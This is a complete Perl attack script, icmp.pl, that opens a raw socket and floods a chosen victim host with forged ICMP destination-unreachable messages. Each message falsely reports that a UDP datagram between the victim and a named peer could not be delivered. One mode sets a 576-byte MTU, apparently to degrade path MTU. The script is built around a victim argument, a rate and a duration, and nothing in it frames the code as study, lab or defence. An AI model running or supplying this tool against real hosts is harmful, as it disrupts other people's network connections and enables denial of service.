# icmp.pl VICTIM PEER PORT CODE RATE SECONDS
# Sends VICTIM false ICMP errors, RATE a second: a datagram from VICTIM to PEER, with PORT as both ports, could not be delivered.
# Any host of the network can send them, without a key and without a forged address.
use strict;
use warnings;
use Socket;

my ($victim, $peer, $port, $code, $rate, $seconds) = @ARGV;
my $udp = pack 'nnnn', $port, $port, 200, 0;
my $quoted = pack('CCnnnCCna4a4', 0x45, 0, 220, 1, 0x4000, 64, 17, 0, inet_aton($victim), inet_aton($peer)) . $udp;
my $mtu = $code == 4 ? 576 : 0;
my $sum = checksum(pack('CCnnn', 3, $code, 0, 0, $mtu) . $quoted);
my $message = pack('CCnnn', 3, $code, $sum, 0, $mtu) . $quoted;

socket(my $socket, AF_INET, SOCK_RAW, scalar getprotobyname('icmp') // 1) or die "socket: $!\n";
for (1 .. $rate * $seconds) {
  send($socket, $message, 0, sockaddr_in(0, inet_aton($victim))) // die "send: $!\n";
  select undef, undef, undef, 1 / $rate;
}

sub checksum {
  my ($data) = @_;
  my $total = 0;
  $total += $_ for unpack 'n*', $data;
  $total = ($total & 0xffff) + ($total >> 16) while $total >> 16;
  return ~$total & 0xffff;
}
